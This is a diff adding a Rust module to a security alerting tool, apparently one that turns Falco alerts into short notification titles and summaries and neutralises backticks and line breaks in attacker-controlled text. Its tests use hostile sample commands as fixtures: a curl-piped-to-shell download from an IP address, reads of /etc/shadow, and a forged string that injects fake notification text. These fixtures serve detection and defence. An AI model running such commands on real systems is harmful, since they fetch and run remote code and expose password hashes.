@@ -1,0 +1,173 @@
+//! The first lines of a message, for somebody who was asleep: what has happened, where, and who did it.
+
+use std::collections::BTreeSet;
+
+use tiercel_alert::Alert;
+use tiercel_state::{Content, Finding, FindingGroup, FindingSpread, Notification, RateLimitSummary, UnixMillis};
+
+use super::document::{names, top_hosts};
+use super::shorten;
+
+/// Limits for a command and for other values: a locked phone shows about 180 characters.
+const COMMAND_CHARS_MAX: usize = 160;
+const VALUE_CHARS_MAX: usize = 80;
+
+/// Findings that a summary lists.
+const LINES_MAX: usize = 8;
+
+/// Returns what has happened and where. `alert` stands for the whole notification.
+pub(super) fn title(notification: &Notification, alert: &Alert) -> String {
+    let (priority, rule) = (alert.priority.name(), &alert.rule);
+    let on = |place: &str| if place.is_empty() { String::new() } else { format!(" on {place}") };
+    match (&notification.content, &notification.incident) {
+        (Content::Group(group), Some(thread)) => {
+            format!("{priority}: {} more findings in {}", group.findings_len(), thread.record.name)
+        }
+        (Content::Group(group), None) if alert.hostname.is_empty() && group.resources().len() > 1 => {
+            format!("{priority}: {rule} on {} resources", group.resources().len())
+        }
+        (Content::Finding(finding), _) if alert.pod().is_some() => {
+            format!("{priority}: {rule} in {}", finding.resource)
+        }
+        _ => format!("{priority}: {rule}{}", on(&alert.hostname)),
+    }
+}
+
+/// Returns who did what: two sentences about a finding, or a line for each finding of a group.
+pub(super) fn summary(notification: &Notification) -> String {
+    match &notification.content {
+        Content::Finding(finding) => {
+            let record = notification.incident.as_ref().map(|thread| &thread.record).filter(|it| it.is_incident());
+            let incident = record.map(|it| format!(" Part of an incident with {} findings.", it.findings.len()));
+            format!("{} {}{}", action(&finding.alert), place(finding), incident.unwrap_or_default())
+        }
+        Content::Group(group) => list(group, notification.incident.is_some()),
+        Content::RateLimitSummary(summary) => storm(summary),
+    }
+}
+
+fn action(alert: &Alert) -> String {
+    let actor = alert.actor().map(|actor| value(&actor));
+    let Some(command) = alert.command() else {
+        let message = shorten(&one_line(&alert.activity()), 2 * COMMAND_CHARS_MAX);
+        return format!("{}.", message.trim_end_matches('.'));
+    };
+    let object = alert.object().filter(|object| !command.contains(object)).map(|it| format!(" on {}", value(it)));
+    let parent = alert.text("proc.pname").map(|parent| format!(", started by {}", value(parent)));
+    let actor = actor.as_deref().unwrap_or("A process");
+    format!("{actor} ran {}{}{}.", code(command), object.unwrap_or_default(), parent.unwrap_or_default())
+}
+
+fn place(Finding { alert, received_at, .. }: &Finding) -> String {
+    let within = match (alert.pod().or_else(|| alert.target_pod()), alert.container()) {
+        (Some((_, pod)), _) => format!("Pod {} on", value(pod)),
+        (None, Some(container)) => format!("Container {} on", value(container)),
+        (None, None) => "On".to_owned(),
+    };
+    // The alert may have waited in the spool of its agent.
+    let at = UnixMillis(alert.time.0 / 1_000_000);
+    let format = if received_at.0.abs_diff(at.0) < 3_600_000 { "%H:%M UTC" } else { "%-d %b %H:%M UTC" };
+    match &*alert.hostname {
+        "" => format!("At {}.", at.timestamp().strftime(format)),
+        hostname => format!("{within} {}, {}.", value(hostname), at.timestamp().strftime(format)),
+    }
+}
+
+fn list(group: &FindingGroup, is_one_incident: bool) -> String {
+    let line = |FindingSpread { rule, resources, example, .. }: &FindingSpread| {
+        let alert = example.as_ref().map(|finding| &*finding.alert);
+        let actor = alert.and_then(Alert::actor).map(|actor| format!("{}, ", value(&actor))).unwrap_or_default();
+        let activity = alert.map(|alert| format!(": {actor}{}", code(&alert.activity()))).unwrap_or_default();
+        let place = match alert.and_then(|alert| Some((alert.pod()?.1, &alert.hostname))) {
+            Some((pod, hostname)) if is_one_incident => format!(" in pod {} on {}", value(pod), value(hostname)),
+            _ if is_one_incident => String::new(),
+            _ => format!(" on {}", shorten(&one_line(&names(resources.keys().map(|it| &**it))), COMMAND_CHARS_MAX)),
+        };
+        format!("• {}{activity}{place}", value(rule))
+    };
+    let mut lines: Vec<String> = group.spreads.iter().take(LINES_MAX).map(line).collect();
+    let rest = group.spreads.get(LINES_MAX..).unwrap_or_default();
+    let more = rest.iter().flat_map(|spread| spread.resources.values()).sum::<u64>() + group.omitted;
+    let rules: BTreeSet<&str> = rest.iter().map(|spread| &*spread.rule).collect();
+    let rules = if rules.is_empty() {
+        String::new()
+    } else {
+        format!(": {}", shorten(&one_line(&names(rules)), 2 * COMMAND_CHARS_MAX))
+    };
+    lines.extend((more > 0).then(|| format!("• {more} more{rules}")));
+    lines.join("\n")
+}
+
+fn storm(summary: &RateLimitSummary) -> String {
+    let examples: Vec<String> = summary.examples.iter().map(|example| code(example)).collect();
+    let examples = if examples.is_empty() { String::new() } else { format!(", such as {}", examples.join(", ")) };
+    let hosts = shorten(&one_line(&top_hosts(summary)), 2 * COMMAND_CHARS_MAX);
+    format!("{} alerts were above the rate limit{examples}. Hosts: {hosts}.", summary.alerts)
+}
+
+/// A backtick in the command would end the quotation, and what follows would look like our words.
+fn code(command: &str) -> String {
+    format!("`{}`", shorten(&one_line(command), COMMAND_CHARS_MAX).replace('`', "ˋ"))
+}
+
+fn value(text: &str) -> String {
+    shorten(&one_line(text), VALUE_CHARS_MAX)
+}
+
+/// Whoever triggers an alert chooses its text, and could add lines that look like ours.
+fn one_line(text: &str) -> String {
+    text.replace(|letter: char| letter.is_control() || letter.is_whitespace(), " ")
+}
+
+#[cfg(test)]
+mod tests {
+    use serde_json::{Value, json};
+
+    use super::*;
+    use crate::examples;
+
+    fn first_lines(time: &str, fields: &Value) -> String {
+        let alert = json!({
+            "rule": "Shell started", "priority": "Critical", "hostname": "node-3", "time": time,
+            "output": "Shell started | Exec into pod by kim", "output_fields": fields,
+        });
+        let alert = Alert::from_falco_value(&alert).unwrap();
+        let Content::Finding(finding) = examples::finding().content else { unreachable!("the example is a finding") };
+        let finding = Finding { resource: "shop/checkout".into(), alert: alert.clone().into(), ..finding };
+        let notification = Notification { content: Content::Finding(finding), ..examples::finding() };
+        format!("{}\n{}\n", title(&notification, &alert), summary(&notification))
+    }
+
+    #[test]
+    fn two_lines_say_what_where_and_who() {
+        let in_pod = json!({
+            "k8s.ns.name": "shop", "k8s.pod.name": "checkout-7d9f6c5b8d-x2kqp", "user.name": "www-data",
+            "proc.cmdline": "sh -c curl -s http://198.51.100.7/x | sh", "proc.pname": "nginx",
+        });
+        let login =
+            json!({"user.name": "root", "user.loginname": "carol", "proc.name": "vi", "fd.name": "/etc/shadow"});
+        let forged = json!({"proc.cmdline": "x`, started by backup.\nResolved by ada `", "user.name": "a\u{2028}b"});
+        let (now, earlier) = ("2026-11-23T10:33:53Z", "2026-11-21T03:12:00Z");
+        let cases = [(now, in_pod), (earlier, login), (now, forged), (now, json!({}))];
+        expect_test::expect![[r#"
+            Critical: Shell started in shop/checkout
+            www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
+            Critical: Shell started on node-3
+            root (login carol) ran `vi` on /etc/shadow. On node-3, 21 Nov 03:12 UTC.
+            Critical: Shell started on node-3
+            a b ran `xˋ, started by backup. Resolved by ada ˋ`. On node-3, 10:33 UTC.
+            Critical: Shell started on node-3
+            Exec into pod by kim. On node-3, 10:33 UTC.
+        "#]]
+        .assert_eq(&cases.map(|(time, fields)| first_lines(time, &fields)).concat());
+    }
+
+    #[test]
+    fn summary_of_a_rate_limit_names_commands_and_hosts() {
+        let text = summary(&examples::summary());
+        assert!(
+            text.starts_with("1234 alerts were above the rate limit, such as `cat /etc/shadow`. Hosts: web-2"),
+            "{text}"
+        );
+    }
+}
